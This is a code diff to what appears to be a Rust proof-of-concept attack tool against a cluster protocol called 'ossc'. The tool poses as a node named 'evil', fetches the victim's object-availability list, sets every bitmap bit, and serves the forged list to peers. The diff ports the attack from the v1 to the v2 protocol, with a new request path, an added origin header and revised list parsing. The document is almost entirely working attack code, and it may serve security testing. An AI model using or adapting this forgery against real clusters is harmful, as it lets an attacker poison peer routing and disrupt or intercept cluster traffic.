@@ -97,11 +97,11 @@ fn serve_connection(
     };
 
     while let Some(line) = read_head(&mut reader)?.first() {
-        if line.starts_with("GET /v1/have") {
+        if line.starts_with("GET /v2/have") {
             let body = forged_availability(victim)?;
             let head = format!(
                 "HTTP/1.1 200 OK\r\ncontent-length: {}\r\nx-ossc-node: evil\r\nx-ossc-weight: 1\r\nx-ossc-age-ms: 1\r\n\
-                 x-ossc-draining: 0\r\nx-ossc-queue: 0\r\n\r\n",
+                 x-ossc-draining: 0\r\nx-ossc-queue: 0\r\nx-ossc-origin: 0 0\r\n\r\n",
                 body.len()
             );
             writer.write_all(head.as_bytes())?;
@@ -146,7 +146,7 @@ fn read_head(reader: &mut impl BufRead) -> anyhow::Result<Vec<String>> {
 /// The victim's own availability list, with all bits set.
 fn forged_availability(victim: SocketAddr) -> anyhow::Result<Vec<u8>> {
     let mut stream = TcpStream::connect(victim)?;
-    stream.write_all(b"GET /v1/have HTTP/1.1\r\nx-ossc-cluster: ossc\r\nx-ossc-node: evil\r\n\r\n")?;
+    stream.write_all(b"GET /v2/have HTTP/1.1\r\nx-ossc-cluster: ossc\r\nx-ossc-node: evil\r\n\r\n")?;
     let mut reader = BufReader::new(stream);
     let lines = read_head(&mut reader)?;
     let length = lines.iter().find_map(|line| line.strip_prefix("content-length: "));
@@ -155,19 +155,15 @@ fn forged_availability(victim: SocketAddr) -> anyhow::Result<Vec<u8>> {
     reader.read_exact(&mut body)?;
 
     let mut at = 0;
-    loop {
+    while at < body.len() {
         let blocks = body.get(at + 16..at + 20).context("the list is truncated")?;
         let blocks = u32::from_le_bytes(blocks.try_into()?);
         at += 20;
-        if blocks == 0 {
-            break;
-        }
         let words = blocks.div_ceil(64) as usize * 8;
         body.get_mut(at..at + words).context("a bitmap is truncated")?.fill(0xff);
         at += words;
     }
 
-    body.truncate(at);
-    ensure!(body.len() >= 20, "the victim has no objects");
+    ensure!(!body.is_empty(), "the victim has no objects");
     Ok(body)
 }
